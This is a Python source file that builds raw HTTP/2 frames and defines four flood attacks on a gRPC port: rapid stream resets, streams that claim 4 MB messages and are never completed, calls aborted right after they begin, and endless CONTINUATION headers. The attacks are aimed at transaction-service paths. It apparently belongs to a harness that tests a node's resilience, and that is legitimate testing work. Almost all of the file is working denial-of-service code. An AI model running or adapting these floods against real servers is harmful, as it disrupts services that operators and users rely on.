"""HTTP/2 frames, and floods of them for a gRPC port. Each runs until `stranger.ends`, and adds to `stranger.count`."""

import struct
import time

JUNK = b"a stranger's junk "
DATA, HEADERS, RST_STREAM, SETTINGS, CONTINUATION = 0, 1, 3, 4, 9
END_STREAM, END_HEADERS = 1, 4
CANCEL = struct.pack(">I", 8)


def frame(kind, flags, stream, payload=b""):
    return struct.pack(">I", len(payload))[1:] + struct.pack(">BBI", kind, flags, stream) + payload


def call_headers(path):
    """HPACK without a table: POST, http, and the fields that gRPC asks for."""
    block = b"\x83\x86"
    for name, value in ((":path", path), (":authority", "localhost"), ("content-type", "application/grpc"),
                        ("te", "trailers")):
        block += b"\0" + bytes([len(name)]) + name.encode() + bytes([len(value)]) + value.encode()
    return block


def reset_streams(stranger, sock):
    headers = call_headers("/narwhal.Transactions/SubmitTransaction")
    stream = 1
    while time.monotonic() < stranger.ends:
        burst = b""
        for _ in range(200):
            burst += frame(HEADERS, END_HEADERS, stream, headers) + frame(RST_STREAM, 0, stream, CANCEL)
            stream += 2
        sock.sendall(burst)
        stranger.count += 200


def begin_messages(stranger, sock):
    """Each says that it has 4 MB, and gets as much of them as the other side takes without being asked for more."""
    headers = call_headers("/narwhal.Transactions/SubmitTransactionStream")
    begun = b"\0" + struct.pack(">I", 4_000_000) + bytes(16_000)
    for stream in range(1, 3001, 2):
        sock.sendall(frame(HEADERS, END_HEADERS, stream, headers) + frame(DATA, 0, stream, begun))
        stranger.count += 1
    for _ in range(200):
        for stream in range(1, 3001, 2):
            if time.monotonic() > stranger.ends:
                return
            sock.sendall(frame(DATA, 0, stream, bytes(16_000)))


def abort_calls(stranger, sock):
    """Whole calls, which the node begins, reset a moment later."""
    headers = call_headers("/dsn.Transactions/SubmitAndWait")
    message = b"\0\0\0\0\x03\x0a\x01x"
    stream = 1
    while time.monotonic() < stranger.ends:
        streams = range(stream, stream + 200, 2)
        sock.sendall(b"".join(frame(HEADERS, END_HEADERS, s, headers) + frame(DATA, END_STREAM, s, message)
                              for s in streams))
        time.sleep(0.001)
        sock.sendall(b"".join(frame(RST_STREAM, 0, s, CANCEL) for s in streams))
        stranger.count += 100
        stream += 200


def endless_headers(stranger, sock):
    """One call whose headers go on in frame after frame."""
    field = b"\0\x03abc\x7f\0" + bytes(127)
    sock.sendall(frame(HEADERS, 0, 1, call_headers("/dsn.Transactions/SubmitAndWait")))
    while time.monotonic() < stranger.ends:
        sock.sendall(frame(CONTINUATION, 0, 1, field) * 100)
        stranger.count += 100


ATTACKS = {"resets": reset_streams, "unfinished": begin_messages, "aborted": abort_calls,
           "headers": endless_headers}

